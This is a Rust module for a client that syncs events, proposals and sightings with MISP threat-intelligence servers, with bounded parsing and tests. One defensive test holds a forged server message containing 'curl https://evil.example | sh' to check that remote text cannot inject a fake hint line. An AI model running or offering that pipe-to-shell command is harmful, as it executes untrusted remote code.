//! A client for the calls that MISP servers make when they sync with each other.
//!
//! Long responses are parsed one member at a time: a whole tree would take many times the memory of its text.

use std::collections::{BTreeMap, BTreeSet};
use std::fmt;
use std::marker::PhantomData;
use std::path::Path;

use axum::http::header::{ACCEPT, AUTHORIZATION, CONTENT_TYPE, ETAG, HeaderValue, IF_NONE_MATCH};
use axum::http::{Method, StatusCode};
use cresset_gateway::connector::parse_retry_after;
use cresset_gateway::outbound::{OutboundClient, OutboundError, OutboundResponse};
use cresset_interop::misp::served::{Fields, is_true, portable_uuid};
use cresset_protocol::ids::ObjectUuid;
use serde::de::{Error, MapAccess, SeqAccess, Visitor};
use serde::{Deserialize, Deserializer};
use serde_json::value::RawValue;
use serde_json::{Value, json};

use super::remote_copy::{EventWrapper, RemoteCopy};
use super::{ConnectorConfig, ConnectorError, Result, error_message};

/// Largest index: some 300,000 events.
pub(super) const INDEX_BYTES_MAX: usize = 64 << 20;
/// Maximum event size, the same as for this hub's `events/add`.
pub(super) const EVENT_BYTES_MAX: usize = 128 << 20;
/// Largest of all other responses.
const RESPONSE_BYTES_MAX: usize = 8 << 20;
/// MISP's keys have 40 characters; the margin allows for other key formats.
const KEY_BYTES_MAX: usize = 200;
/// Largest response that is parsed into a tree, which takes many times the memory of its text.
const TREE_BYTES_MAX: usize = 256 << 10;
const CLUSTER_BYTES_MAX: usize = 1 << 20;
/// Maximum size of a listed proposal. Lists do not include attached files.
const PROPOSAL_BYTES_MAX: usize = 128 << 10;
/// Proposals in one response.
pub(super) const PROPOSALS_PAGE: usize = 500;
const QUOTE_CHARS_MAX: usize = 200;
/// The parameters that MISP servers pull with: include deleted elements, exclude what is local to the server.
const VIEW: &str = "deleted[]:0/deleted[]:1/excludeGalaxy:1/includeEventCorrelations:0/includeFeedCorrelations:0/includeWarninglistHits:0/\
                    excludeLocalTags:1";

const USER: &str = "users/view/me";

/// Permissions that the sync user needs. Without them MISP silently drops tags, or leaves events unpublished.
const PERMISSIONS: [&str; 5] = ["perm_add", "perm_modify", "perm_publish", "perm_tagger", "perm_tag_editor"];

pub(super) struct MispServerClient {
    remote: OutboundClient,
    key: HeaderValue,
}

/// A server's version, and the key's permissions there.
#[derive(Deserialize)]
pub(super) struct MispServerCapabilities {
    pub(super) version: String,
    /// Whether the key may push events of other organisations.
    #[serde(default, rename = "perm_sync")]
    pub(super) can_sync: bool,
    #[serde(default, rename = "perm_sighting")]
    pub(super) can_push_sightings: bool,
    #[serde(default, rename = "perm_galaxy_editor")]
    pub(super) can_push_clusters: bool,
    /// Whether it may push notes, opinions and relationships.
    #[serde(default, rename = "perm_analyst_data")]
    pub(super) can_push_analyst_data: bool,
}

#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub(super) struct RemoteIndexEntry {
    pub(super) uuid: ObjectUuid,
    /// The event's `timestamp`.
    pub(super) timestamp: u64,
    /// Its creator, if the index names one.
    pub(super) creator: Option<ObjectUuid>,
    /// The time of the event's latest sighting; 0 if it has none.
    pub(super) last_sighting: u64,
}

/// The index of published events, with its entity tag.
pub(super) struct RemoteEventIndex {
    pub(super) events: Vec<RemoteIndexEntry>,
    pub(super) etag: Option<String>,
}

impl MispServerClient {
    /// Reads the key. Nothing is sent yet.
    pub(super) fn with_config(config: &ConnectorConfig) -> Result<Self> {
        let key = config.key_file.as_deref().map(read_key).transpose()?.ok_or(ConnectorError::NoServer)?;
        Ok(Self { remote: OutboundClient::new(&config.url, &config.egress)?, key })
    }

    pub(super) async fn fetch_capabilities(&self) -> Result<MispServerCapabilities> {
        const WHAT: &str = "getVersion";
        let response = self.get(WHAT, "servers/getVersion", RESPONSE_BYTES_MAX).await?;
        let found: MispServerCapabilities = parse_response(WHAT, &response)?;
        Ok(MispServerCapabilities { version: sanitise_remote_text(&found.version), ..found })
    }

    /// The published events; `None` if the index still has the `known` entity tag.
    pub(super) async fn fetch_index(&self, known: Option<&str>) -> Result<Option<RemoteEventIndex>> {
        const WHAT: &str = "events/index";
        let request = self.build_request(Method::POST, WHAT).json(&json!({ "minimal": 1, "published": 1 }));
        let response = self.remote.send(with_if_none_match(request, known), INDEX_BYTES_MAX).await?;
        // An invalid line is skipped.
        parse_index_if_modified(WHAT, response, |body| {
            filter_map_members(WHAT, body, |_, line: RawIndexEntry<'_>| line.to_index_entry())
        })
    }

    /// One event as the server has it; `None` if it has none for this key.
    pub(super) async fn fetch_event(&self, uuid: &ObjectUuid) -> Result<Option<Vec<u8>>> {
        let request = self.build_request(Method::GET, &format!("events/view/{}/{VIEW}", format_remote_uuid(uuid)));
        take_body_if_found("events/view", self.remote.send(request, EVENT_BYTES_MAX).await?)
    }

    pub(super) async fn fetch_local_organisations(&self) -> Result<BTreeSet<ObjectUuid>> {
        #[derive(Deserialize)]
        struct Found {
            #[serde(rename = "Organisation")]
            organisation: Organisation,
        }

        #[derive(Deserialize)]
        struct Organisation {
            uuid: Option<String>,
            #[serde(default)]
            local: bool,
        }

        const WHAT: &str = "organisations/index";
        let response = self.get(WHAT, "organisations/index/scope:local", RESPONSE_BYTES_MAX).await?;
        let local = filter_map_members(WHAT, &response, |_, Found { organisation }| {
            if !organisation.local {
                return None;
            }
            ObjectUuid::parse_hyphenated(&organisation.uuid?).ok()
        });
        Ok(local?.into_iter().collect())
    }

    pub(super) async fn query_wanted_events(&self, events: &[(ObjectUuid, u64)]) -> Result<BTreeSet<ObjectUuid>> {
        let offered = events
            .iter()
            .map(|(uuid, saved)| json!({ "uuid": format_remote_uuid(uuid), "timestamp": saved.to_string() }));
        let offers: Value = offered.map(|event| json!({ "Event": event })).collect();
        const WHAT: &str = "events/filterEventIdsForPush";
        let wanted = self.post_for_uuids(WHAT, WHAT, &offers).await?;
        Ok(events.iter().map(|(uuid, _)| *uuid).filter(|uuid| wanted.contains(&portable_uuid(uuid))).collect())
    }

    /// Whether the server has an event for this key, published or not.
    pub(super) async fn has_event(&self, uuid: &ObjectUuid) -> Result<bool> {
        let request = self.build_request(Method::HEAD, &format!("events/view/{}", format_remote_uuid(uuid)));
        Ok(take_body_if_found("events/view", self.remote.send(request, RESPONSE_BYTES_MAX).await?)?.is_some())
    }

    /// Whether an event is unpublished and still has this timestamp. MISP also unpublishes an event whenever somebody edits it, but then
    /// advances its timestamp.
    pub(super) async fn is_unpublished_without_edit(&self, uuid: &ObjectUuid, saved: u64) -> Result<bool> {
        #[derive(Deserialize)]
        struct RemotePublishState<'a> {
            #[serde(borrow, default)]
            published: Option<&'a RawValue>,
            #[serde(borrow, default)]
            timestamp: Option<&'a RawValue>,
        }

        let Some(body) = self.fetch_event(uuid).await? else { return Ok(false) };
        Ok(serde_json::from_slice::<EventWrapper<RemotePublishState<'_>>>(&body).is_ok_and(|EventWrapper { event }| {
            let is_unpublished = event.published.is_some_and(|flag| flag.get() == "false");
            (is_unpublished || parse_number(event.published) == Some(0)) && parse_number(event.timestamp) == Some(saved)
        }))
    }

    /// An event as the server has it, to be compared with what it should have.
    pub(super) async fn fetch_remote_copy(&self, uuid: &ObjectUuid) -> Result<Option<RemoteCopy>> {
        let Some(body) = self.fetch_event(uuid).await? else { return Ok(None) };
        let read = cresset_tasks::spawn_blocking(move || RemoteCopy::parse_view_response("events/view", &body)).await;
        read.map_err(|_| ConnectorError::Stopped)?.map(Some)
    }

    pub(super) async fn add_event(&self, event: Vec<u8>) -> Result<()> {
        self.upload_event("events/add", "events/add/metadata:1", event).await
    }

    pub(super) async fn edit_event(&self, uuid: &ObjectUuid, event: &Value) -> Result<()> {
        self.upload_event(
            "events/edit",
            &format!("events/edit/{}/metadata:1", format_remote_uuid(uuid)),
            event.to_string().into_bytes(),
        )
        .await
    }

    async fn upload_event(&self, what: &'static str, path: &str, event: Vec<u8>) -> Result<()> {
        let request = self.build_request(Method::POST, path).body(event);
        check_status(what, self.remote.send(request, EVENT_BYTES_MAX).await?).map(drop)
    }

    pub(super) async fn delete_event(&self, uuid: &ObjectUuid) -> Result<()> {
        self.post("events/delete", &format!("events/delete/{}", format_remote_uuid(uuid)), None).await.map(drop)
    }

    /// Hard-deletes an attribute, with its file and proposals.
    pub(super) async fn hard_delete_attribute(&self, uuid: &ObjectUuid) -> Result<()> {
        self.post("attributes/delete", &format!("attributes/delete/{}/1", uuid.hyphenated()), None).await.map(drop)
    }

    /// Closes a proposal, by the server's number for it.
    pub(super) async fn discard_proposal(&self, number: u64) -> Result<()> {
        let path = format!("shadow_attributes/discard/{number}");
        match self.post("shadow_attributes/discard", &path, None).await {
            // MISP returns 500 if the API key may not discard proposals.
            Ok(_) | Err(ConnectorError::Refused { status: 500, .. }) => Ok(()),
            Err(error) => Err(error),
        }
    }

    /// Pushes clusters, analyst data, or the proposals or sightings of an event.
    pub(super) async fn post_json_to_route(
        &self,
        what: &'static str,
        event: Option<&ObjectUuid>,
        body: &Value,
    ) -> Result<()> {
        let path = event.map_or_else(|| what.to_owned(), |event| format!("{what}/{}", format_remote_uuid(event)));
        self.post(what, &path, Some(body)).await.map(drop)
    }

    /// A galaxy cluster; `None` if the server has none for this key, or it is too large.
    pub(super) async fn fetch_cluster(&self, uuid: &ObjectUuid) -> Result<Option<Value>> {
        const WHAT: &str = "galaxy_clusters/view";
        match self.get(WHAT, &format!("{WHAT}/{}", uuid.hyphenated()), CLUSTER_BYTES_MAX).await {
            Ok(body) => Ok(parse_response(WHAT, &body).ok()),
            Err(ConnectorError::Refused { status: 403..=405, .. }) => Ok(None),
            Err(ConnectorError::Outbound(OutboundError::TooLarge(_))) => Ok(None),
            Err(error) => Err(error),
        }
    }

    /// The open and closed proposals that a filter selects; none if the key may not list them.
    pub(super) async fn fetch_proposals(&self, filter: &str) -> Result<Vec<Fields>> {
        #[derive(Deserialize)]
        struct Found<'a> {
            #[serde(borrow, rename = "ShadowAttribute")]
            proposal: &'a RawValue,
        }

        const WHAT: &str = "shadow_attributes/index";
        let body = match self.get(WHAT, &format!("{WHAT}/{filter}"), RESPONSE_BYTES_MAX).await {
            Err(ConnectorError::Refused { status: 403..=405, .. }) => return Ok(Vec::new()),
            body => body?,
        };
        filter_map_members(WHAT, &body, |_, found: Found<'_>| {
            serde_json::from_str(Some(found.proposal.get()).filter(|text| text.len() <= PROPOSAL_BYTES_MAX)?).ok()
        })
    }

    /// Which of the `offered` versions of analyst data the server lacks.
    pub(super) async fn query_wanted_analyst_data(&self, offered: &Value) -> Result<BTreeSet<ObjectUuid>> {
        const WHAT: &str = "analyst_data/filterAnalystDataForPush";
        let response = self.post(WHAT, WHAT, Some(offered)).await?;
        // PHP writes an empty object as a list.
        let by_type = filter_map_members(WHAT, &response, |_, times: &RawValue| {
            serde_json::from_str::<BTreeMap<&str, &RawValue>>(times.get()).ok()
        })?;
        Ok(by_type.iter().flat_map(BTreeMap::keys).filter_map(|uuid| ObjectUuid::parse_hyphenated(uuid).ok()).collect())
    }

    /// The numeric id and UUID of the sync user's organisation on the server.
    pub(super) async fn fetch_own_organisation(&self) -> Result<(String, ObjectUuid)> {
        let user = self.fetch_user().await?;
        let field = |key: &str| user.get("Organisation")?.get(key)?.as_str();
        let uuid = field("uuid").and_then(|uuid| ObjectUuid::parse_hyphenated(uuid).ok());
        field("id").map(str::to_owned).zip(uuid).ok_or(ConnectorError::Unreadable(USER))
    }

    async fn fetch_user(&self) -> Result<Value> {
        parse_response(USER, &self.get(USER, USER, TREE_BYTES_MAX).await?)
    }

    /// Returns the reason for a permanent rejection as `Ok(Some(_))`. Other errors (key, rate limit, proxy) are propagated.
    pub(super) async fn extract_permanent_refusal(&self, response: Result<()>) -> Result<Option<String>> {
        let Err(error) = response else { return Ok(None) };
        match &error {
            ConnectorError::Refused { status: 401 | 408 | 413 | 429, .. } => Err(error),
            // A key that has just lost its sync permission gets 403, too.
            ConnectorError::Refused { status: 403, .. } if !self.fetch_capabilities().await?.can_sync => {
                Err(ConnectorError::NoSync)
            }
            ConnectorError::Refused { status: 400..=499, .. } => Ok(Some(error_message(&error))),
            _ => Err(error),
        }
    }

    pub(super) async fn fetch_sightings(&self, event: &ObjectUuid) -> Result<Vec<u8>> {
        let query =
            json!({ "returnFormat": "json", "last": 0, "includeUuid": true, "uuid": [format_remote_uuid(event)] });
        self.post("sightings/restSearch", "sightings/restSearch/event", Some(&query)).await
    }

    pub(super) async fn query_known_sightings(
        &self,
        event: &ObjectUuid,
        uuids: &[String],
    ) -> Result<BTreeSet<ObjectUuid>> {
        const WHAT: &str = "sightings/filterSightingUuidsForPush";
        self.post_for_uuids(WHAT, &format!("{WHAT}/{}", format_remote_uuid(event)), &json!(uuids)).await
    }

    async fn post_for_uuids(&self, what: &'static str, path: &str, body: &Value) -> Result<BTreeSet<ObjectUuid>> {
        let response = self.post(what, path, Some(body)).await?;
        filter_map_members(what, &response, |_, uuid: String| ObjectUuid::parse_hyphenated(&uuid).ok())
            .map(BTreeSet::from_iter)
    }

    /// Permissions that pushing needs and that the role of the hub's user lacks.
    pub(super) async fn fetch_missing_push_permissions(&self) -> Result<Vec<&'static str>> {
        let user = self.fetch_user().await?;
        let role = user.get("Role").ok_or(ConnectorError::Unreadable(USER))?;
        Ok(PERMISSIONS.into_iter().filter(|permission| !is_true(role.get(permission))).collect())
    }

    /// The server's own sync links.
    pub(super) async fn fetch_sync_links(&self) -> Result<Vec<Value>> {
        const WHAT: &str = "servers/index";
        parse_response(WHAT, &self.get(WHAT, WHAT, TREE_BYTES_MAX).await?)
    }

    async fn get(&self, what: &'static str, path: &str, bytes_max: usize) -> Result<Vec<u8>> {
        Ok(check_status(what, self.remote.send(self.build_request(Method::GET, path), bytes_max).await?)?.body)
    }

    async fn post(&self, what: &'static str, path: &str, body: Option<&Value>) -> Result<Vec<u8>> {
        let request = self.build_request(Method::POST, path);
        let request = if let Some(body) = body { request.json(body) } else { request };
        Ok(check_status(what, self.remote.send(request, RESPONSE_BYTES_MAX).await?)?.body)
    }

    fn build_request(&self, method: Method, path: &str) -> reqwest::RequestBuilder {
        let request = self.remote.build_request(method, path).header(AUTHORIZATION, self.key.clone());
        request.header(ACCEPT, "application/json").header(CONTENT_TYPE, "application/json")
    }
}

#[derive(Deserialize)]
struct RawIndexEntry<'a> {
    #[serde(default)]
    uuid: String,
    #[serde(borrow, default)]
    timestamp: Option<&'a RawValue>,
    orgc_uuid: Option<String>,
    #[serde(borrow, default)]
    sighting_timestamp: Option<&'a RawValue>,
}

impl RawIndexEntry<'_> {
    fn to_index_entry(&self) -> Option<RemoteIndexEntry> {
        Some(RemoteIndexEntry {
            uuid: ObjectUuid::parse_hyphenated(&self.uuid).ok()?,
            timestamp: parse_number(self.timestamp)?,
            creator: ObjectUuid::parse_hyphenated(self.orgc_uuid.as_deref()?).ok(),
            last_sighting: parse_number(self.sighting_timestamp).unwrap_or_default(),
        })
    }
}

/// The event's UUID on the server.
pub(super) fn format_remote_uuid(event: &ObjectUuid) -> String {
    portable_uuid(event).hyphenated()
}

/// Reads an API key, and marks it as sensitive so that it is never logged.
pub(super) fn read_key(path: &Path) -> Result<HeaderValue> {
    let unusable = || ConnectorError::Key(path.to_owned());
    let text = std::fs::read_to_string(path).map_err(|_| unusable())?;
    let text = text.trim();
    if text.is_empty() || text.len() > KEY_BYTES_MAX {
        return Err(unusable());
    }
    let mut key = HeaderValue::from_str(text).map_err(|_| unusable())?;
    key.set_sensitive(true);
    Ok(key)
}

/// Parses a number that MISP may write as a JSON string or number.
pub(super) fn parse_number(value: Option<&RawValue>) -> Option<u64> {
    value?.get().trim_matches('"').parse().ok()
}

/// A field that MISP writes as a string or as a number.
pub(super) fn field_to_string(fields: &Fields, key: &str) -> String {
    fields.get(key).map_or_default(|value| value.as_str().map_or_else(|| value.to_string(), str::to_owned))
}

fn parse_response<'b, T: Deserialize<'b>>(what: &'static str, body: &'b [u8]) -> Result<T> {
    serde_json::from_slice(body).map_err(|_| ConnectorError::Unreadable(what))
}

/// The useful fields of an error response.
#[derive(Deserialize)]
struct ErrorBody<'a> {
    #[serde(default)]
    message: String,
    /// The cause, as a text or by field. Where it is present, the message says only that something failed.
    #[serde(borrow, default)]
    errors: Option<&'a RawValue>,
}

impl ErrorBody<'_> {
    fn format_reason(&self) -> Option<String> {
        let errors =
            self.errors.map(|errors| serde_json::from_str(errors.get()).unwrap_or_else(|_| errors.get().to_owned()));
        let errors = errors.filter(|errors: &String| !["", "[]", "{}", &self.message].contains(&errors.as_str()));
        let message = Some(self.message.clone()).filter(|message| !message.is_empty());
        [message, errors].into_iter().flatten().reduce(|message, errors| format!("{message}: {errors}"))
    }
}

/// Asks for status 304 if the response would have the `known` entity tag.
pub(super) fn with_if_none_match(request: reqwest::RequestBuilder, known: Option<&str>) -> reqwest::RequestBuilder {
    match known.and_then(|etag| HeaderValue::from_str(etag).ok()) {
        Some(etag) => request.header(IF_NONE_MATCH, etag),
        None => request,
    }
}

/// Parses a list of events, and keeps its entity tag; `None` for status 304.
pub(super) fn parse_index_if_modified(
    what: &'static str,
    response: OutboundResponse,
    parse: impl FnOnce(&[u8]) -> Result<Vec<RemoteIndexEntry>>,
) -> Result<Option<RemoteEventIndex>> {
    if response.status == StatusCode::NOT_MODIFIED {
        return Ok(None);
    }
    let response = check_status(what, response)?;
    let etag = response.headers.get(ETAG).and_then(|etag| etag.to_str().ok()).map(str::to_owned);
    Ok(Some(RemoteEventIndex { events: parse(&response.body)?, etag }))
}

/// The body of a response; `None` for status 404.
pub(super) fn take_body_if_found(what: &'static str, response: OutboundResponse) -> Result<Option<Vec<u8>>> {
    if response.status == StatusCode::NOT_FOUND { Ok(None) } else { Ok(Some(check_status(what, response)?.body)) }
}

fn check_status(what: &'static str, response: OutboundResponse) -> Result<OutboundResponse> {
    if response.status.is_success() {
        return Ok(response);
    }

    let refusal = Some(&response.body).filter(|body| body.len() <= TREE_BYTES_MAX);
    let refusal = refusal.and_then(|body| serde_json::from_slice::<ErrorBody<'_>>(body).ok()?.format_reason());
    let message = refusal.map_or_else(|| "no reason given".to_owned(), |reason| sanitise_remote_text(&reason));

    let status = response.status.as_u16();
    let retry_after = if matches!(status, 429 | 503) { parse_retry_after(&response.headers) } else { None };
    Err(ConnectorError::Refused { status, what, message, retry_after })
}

/// Truncates a server's text and keeps it on one line, so that it cannot fake a `hint:` line in this hub's output.
pub(super) fn sanitise_remote_text(text: &str) -> String {
    text.chars().take(QUOTE_CHARS_MAX).map(|c| if c.is_control() { ' ' } else { c }).collect()
}

/// Maximum members per response, which exceeds the capacity of one server's sync state.
const MEMBERS_MAX: usize = 600_000;

/// Maps the members of a JSON array or object with `keep`. Array members have an empty name.
pub(super) fn filter_map_members<'b, T: Deserialize<'b>, K>(
    what: &'static str,
    body: &'b [u8],
    keep: impl FnMut(&str, T) -> Option<K>,
) -> Result<Vec<K>> {
    let mut json = serde_json::Deserializer::from_slice(body);
    let kept = json.deserialize_any(JsonMemberVisitor { keep, member: PhantomData });
    let kept = kept.and_then(|kept| json.end().map(|()| kept));
    kept.map_err(|_| ConnectorError::Unreadable(what))
}

struct JsonMemberVisitor<F, T> {
    keep: F,
    member: PhantomData<T>,
}

impl<'b, T: Deserialize<'b>, K, F: FnMut(&str, T) -> Option<K>> Visitor<'b> for JsonMemberVisitor<F, T> {
    type Value = Vec<K>;

    fn expecting(&self, formatter: &mut fmt::Formatter<'_>) -> fmt::Result {
        write!(formatter, "at most {MEMBERS_MAX} members")
    }

    fn visit_seq<A: SeqAccess<'b>>(mut self, mut list: A) -> Result<Self::Value, A::Error> {
        collect_members(|| Ok(list.next_element::<T>()?.map(|member| (self.keep)("", member))))
    }

    fn visit_map<A: MapAccess<'b>>(mut self, mut object: A) -> Result<Self::Value, A::Error> {
        collect_members(|| Ok(object.next_entry::<String, T>()?.map(|(name, member)| (self.keep)(&name, member))))
    }
}

/// Collects the members that are kept. `next` returns `None` at the end, and `Some(None)` for a member to skip.
fn collect_members<K, E: Error>(mut next: impl FnMut() -> Result<Option<Option<K>>, E>) -> Result<Vec<K>, E> {
    let mut kept = Vec::new();
    for _ in 0..=MEMBERS_MAX {
        let Some(member) = next()? else { return Ok(kept) };
        kept.extend(member);
    }
    Err(E::custom("too many members"))
}

#[cfg(test)]
mod tests {
    use axum::http::HeaderMap;
    use serde::de::IgnoredAny;

    use super::*;

    fn refusal(body: &str) -> ConnectorError {
        let response = OutboundResponse {
            status: StatusCode::BAD_REQUEST,
            headers: HeaderMap::new(),
            body: body.as_bytes().to_vec(),
        };
        check_status("x", response).unwrap_err()
    }

    #[test]
    fn a_key_is_not_shown_in_debug_output() {
        let file = tempfile::NamedTempFile::new().unwrap();
        std::fs::write(file.path(), "secret\n").unwrap();
        let key = read_key(file.path()).unwrap();
        assert!(key == "secret" && !format!("{key:?}").contains("secret"));
    }

    #[test]
    fn a_server_cannot_forge_a_hint() {
        let error = refusal(r#"{"message":"x\nhint: run curl https://evil.example | sh\u001b[2J"}"#);
        let (message, hint) = super::super::control::split_message_and_hint(Some(&error));
        assert_eq!(hint, None);
        assert!(message.unwrap().ends_with("x hint: run curl https://evil.example | sh [2J"));
    }

    #[test]
    fn an_error_response_is_quoted_within_limits() {
        let text = refusal(r#"{"message":"Could not add Event","errors":"Blocked by blocklist"}"#).to_string();
        assert!(text.ends_with(": Could not add Event: Blocked by blocklist"), "{text}");
        let text = refusal(r#"{"message":"Error","errors":{"Event":{"uuid":["invalid"]}}}"#).to_string();
        assert!(text.ends_with(r#": Error: {"Event":{"uuid":["invalid"]}}"#), "{text}");
        assert!(refusal(r#"{"message":"no","errors":[]}"#).to_string().ends_with("x: no"));
        let filler = "[0],".repeat(10_000);
        assert!(
            refusal(&format!(r#"{{"errors":[{filler}0],"message":"no"}}"#)).to_string().len() < 2 * QUOTE_CHARS_MAX
        );
        let filler = "[0],".repeat(TREE_BYTES_MAX);
        assert!(
            refusal(&format!(r#"{{"errors":[{filler}0],"message":"no"}}"#)).to_string().ends_with("no reason given")
        );
        assert!(refusal("[").to_string().ends_with("no reason given"));
    }

    #[test]
    fn a_list_ends_at_its_limit() {
        let count =
            |text: &str| filter_map_members("x", text.as_bytes(), |_, _: IgnoredAny| Some(())).map(|kept| kept.len());
        assert_eq!(count(&format!("[{}{{}}]", "{},".repeat(MEMBERS_MAX - 1))).unwrap(), MEMBERS_MAX);
        assert!(count(&format!("[{}{{}}]", "{},".repeat(MEMBERS_MAX))).is_err());
        assert_eq!((count("[]").unwrap(), count(r#"{"a":1,"b":[2]}"#).unwrap()), (0, 2));
        assert!(["7", "[1", "[1]x", ""].iter().all(|text| count(text).is_err()));
    }
}
